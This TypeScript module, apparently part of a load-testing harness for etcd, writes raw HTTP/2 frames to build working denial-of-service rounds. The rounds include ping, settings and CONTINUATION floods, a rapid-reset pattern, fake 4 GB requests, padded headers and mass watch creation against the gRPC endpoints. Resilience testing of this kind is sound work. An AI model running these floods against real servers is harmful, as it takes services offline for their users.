// Attacks through HTTP/2 (RFC 9113). They write their frames themselves, because no library misbehaves like
// this.

import { type EtcdTarget, listEtcdTargets, listLargeEtcdTargets } from './etcd-targets.ts'
import type { Attack, Round } from './overload.ts'

const types = { data: 0, headers: 1, priority: 2, reset: 3, settings: 4, ping: 6, window: 8, continuation: 9 }
const flags = { endStream: 1, acknowledges: 1, endHeaders: 4 }

const join = (parts: readonly Uint8Array[]): Buffer => Buffer.concat(parts)
const times = (count: number, make: (place: number) => Buffer): Buffer =>
  join(Array.from({ length: count }, (_, place) => make(place)))

function number(value: number, bytes = 4): Buffer {
  const result = Buffer.alloc(bytes)
  result.writeUIntBE(value, 0, bytes)
  return result
}

const frame = (type: keyof typeof types, flag: number, stream: number, content: Uint8Array = join([])) =>
  join([number(content.length, 3), Buffer.of(types[type], flag), number(stream), content])

/** A string of HPACK (RFC 7541) with at most 16 kB. */
function literal(text: string): Buffer {
  const more = text.length - 127
  return join([
    more < 0 ? Buffer.of(text.length) : Buffer.of(127, 128 | (more % 128), more >> 7),
    Buffer.from(text),
  ])
}

const message = (bytes: Uint8Array, length = bytes.length): Buffer =>
  join([Buffer.of(0), number(length), bytes])

/** The calls of one connection. The first call has the stream 1. */
class Calls {
  readonly #headers: Buffer
  #stream = -1

  constructor(path: string, more: Readonly<Record<string, string>>) {
    const all = { ':method': 'POST', ':scheme': 'http', ':authority': 'localhost', ':path': path }
    const fields = Object.entries({ ...all, 'content-type': 'application/grpc', ...more })
    this.#headers = join(fields.flatMap(([name, value]) => [Buffer.of(0), literal(name), literal(value)]))
  }

  skip(): this {
    this.#stream += 2
    return this
  }

  open(): Buffer {
    return frame('headers', flags.endHeaders, this.skip().#stream, this.#headers)
  }

  /** Continues the call that was opened last. */
  send(bytes: Uint8Array, ends = false): Buffer {
    return frame('data', ends ? flags.endStream : 0, this.#stream, bytes)
  }

  ask({ bytes, takesStream }: EtcdTarget): Buffer {
    return join([this.open(), this.send(message(bytes), !takesStream)])
  }

  reset(): Buffer {
    return frame('reset', 0, this.#stream, number(8))
  }
}

const token = { token: 'ann' }
const acknowledgement = frame('settings', flags.acknowledges, 0)
const windowMax = 2 ** 30

/** @param windowBytes how much of each answer the node may send */
const greet = (windowBytes: number): Buffer =>
  join([
    Buffer.from('PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n'),
    frame('settings', 0, 0, join([number(4, 2), number(windowBytes)])),
    frame('window', 0, 0, number(windowMax)),
  ])

const stranger = (...steps: Buffer[]): Buffer[] => [greet(windowMax), acknowledgement, ...steps]

/** Begins with a call that has an identity, after which the node allows a thousand at once. */
function known(path: string, windowBytes: number, make: (calls: Calls) => Buffer[], more = {}): Buffer[] {
  const first = new Calls('/etcdserverpb.Maintenance/Defragment', token)
  return [
    join([greet(windowBytes), first.open(), first.send(message(join([])), true)]),
    join([acknowledgement, acknowledgement]),
    ...make(new Calls(path, { ...token, ...more }).skip()),
  ]
}

const http2 = (connections: number, reads: Attack['reads'], steps: readonly Buffer[]): Attack => ({
  connections,
  reads,
  steps,
  isHttp2: true,
})

const padding = { padding: 'x'.repeat(15_000) }

/** Attacks on each method. */
const onMethods: Readonly<Record<string, (target: EtcdTarget) => Attack>> = {
  unauthenticated(target) {
    const calls = new Calls(target.grpcPath, {})
    return http2(80, 'all', stranger(times(100, () => calls.ask(target))))
  },
  concurrent: (target) =>
    http2(
      10,
      'all',
      known(target.grpcPath, windowMax, (calls) => [times(990, () => calls.ask(target))]),
    ),
  unread: (target) =>
    http2(
      10,
      'nothing',
      known(target.grpcPath, 0, (calls) => [times(990, () => calls.ask(target))]),
    ),
  reset: (target) =>
    http2(
      10,
      'all',
      known(target.grpcPath, windowMax, (calls) => [
        times(990, () => join([calls.ask(target), calls.reset()])),
      ]),
    ),
}

/** Sends a request in steps that stay within the node's window. */
function sendLarge(calls: Calls, { bytes, takesStream }: EtcdTarget): Buffer[] {
  const [all, steps] = [message(bytes), [calls.open()]]
  for (let start = 0; start < all.length; start += 32_768) {
    steps.push(times(2, (half) => calls.send(all.subarray(start + half * 16_384).subarray(0, 16_384))))
  }
  return takesStream ? steps : [...steps, calls.send(join([]), true)]
}

function listFloods(): Readonly<Record<string, Attack>> {
  const open = '/etcdserverpb.Auth/Authenticate'
  const [put, watch] = ['/etcdserverpb.KV/Put', '/etcdserverpb.Watch/Watch']
  const flood = (reads: Attack['reads'], bytes: Buffer): Attack => {
    const steps = stranger(
      new Calls(open, {}).open(),
      times(20_000, () => bytes),
    )
    return http2(40, reads, steps)
  }
  const [padded, plain] = [new Calls(open, padding), new Calls(put, token)]
  /** A request that creates a watch of the keys from `a` to `b`. */
  const create = message(Buffer.from('0a060a0161120162', 'hex'))
  // On 20 connections, two batches already exceed a client's quota of watches.
  const manyWatches = (calls: Calls) => [
    calls.open(),
    ...Array<Buffer>(2).fill(calls.send(times(1_000, () => create))),
  ]
  return {
    pings: flood('all', frame('ping', 0, 0, Buffer.alloc(8))),
    'unread pings': flood('nothing', frame('ping', 0, 0, Buffer.alloc(8))),
    settings: flood('all', frame('settings', 0, 0)),
    priorities: flood('all', frame('priority', 0, 1, Buffer.alloc(5))),
    'window updates': flood('all', frame('window', 0, 0, number(1))),
    'empty frames': flood('all', frame('data', 0, 1)),
    'endless headers': http2(
      40,
      'all',
      stranger(
        frame('headers', 0, 1),
        times(20_000, () => frame('continuation', 0, 1)),
      ),
    ),
    'a request in frames of one byte': http2(
      40,
      'all',
      stranger(
        join([plain.open(), plain.send(message(join([]), 1_000_000))]),
        times(20_000, () => plain.send(Buffer.of(0))),
      ),
    ),
    'long headers without a token or a request': http2(200, 'all', stranger(times(100, () => padded.open()))),
    'long headers without a request': http2(
      20,
      'all',
      known(put, 0, (calls) => [times(990, () => calls.open())], padding),
    ),
    'calls without a request': http2(
      100,
      'all',
      known(put, 0, (calls) => [times(990, () => calls.open())]),
    ),
    'requests of 4 GB': http2(
      10,
      'all',
      known(put, 0, (calls) => [
        times(990, () => join([calls.open(), calls.send(message(join([]), 2 ** 32 - 1))])),
      ]),
    ),
    'many watches on one stream': http2(20, 'all', known(watch, windowMax, manyWatches)),
    'many unread watches on one stream': http2(20, 'nothing', known(watch, 0, manyWatches)),
  }
}

export function* listHttp2Rounds(): Iterable<Round> {
  for (const target of listEtcdTargets()) {
    for (const [name, make] of Object.entries(onMethods)) {
      yield { title: `gRPC ${target.title}`, name: `grpc_${name}`, attack: make(target) }
    }
  }
  for (const [title, attack] of Object.entries(listFloods())) {
    yield { title: `HTTP/2 ${title}`, name: 'flood', attack }
  }
}

export function* listLargeHttp2Rounds(): Iterable<Round> {
  for (const target of listLargeEtcdTargets()) {
    const repeat = (calls: Calls) => Array.from({ length: 4 }, () => sendLarge(calls, target)).flat()
    yield {
      title: `gRPC ${target.title}`,
      name: 'large',
      attack: http2(40, 'all', known(target.grpcPath, windowMax, repeat)),
    }
  }
}
